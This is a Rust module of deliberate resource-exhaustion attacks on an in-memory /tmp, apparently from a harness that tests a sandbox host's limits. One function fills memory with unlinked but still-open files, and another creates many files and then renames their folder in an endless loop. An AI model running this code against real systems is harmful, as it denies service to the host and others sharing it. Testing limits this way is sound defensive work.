//! Attacks on the temporary folder, which lives in the host's memory.

use std::fs::{self, File};
use std::io::{self, Write};

/// Writes files until the host refuses. Each file is removed but kept open, because the host's
/// limit must count such files too.
pub(crate) fn fill() -> io::Result<()> {
    let mut open = Vec::new();
    loop {
        let mut file = File::create("/tmp/fill")?;
        fs::remove_file("/tmp/fill")?;
        (0..256).try_for_each(|_| file.write_all(&[1; 4096]))?;
        open.push(file);
    }
}

/// Creates as many files as possible, and moves their folder forever. Of all file operations, such
/// a move keeps the host busy the longest.
pub(crate) fn churn() -> io::Result<()> {
    fs::create_dir("/tmp/a")?;
    let mut number = 0;
    while File::create(format!("/tmp/a/{number:0200}")).is_ok() {
        number += 1;
    }

    loop {
        fs::rename("/tmp/a", "/tmp/b")?;
        fs::rename("/tmp/b", "/tmp/a")?;
    }
}
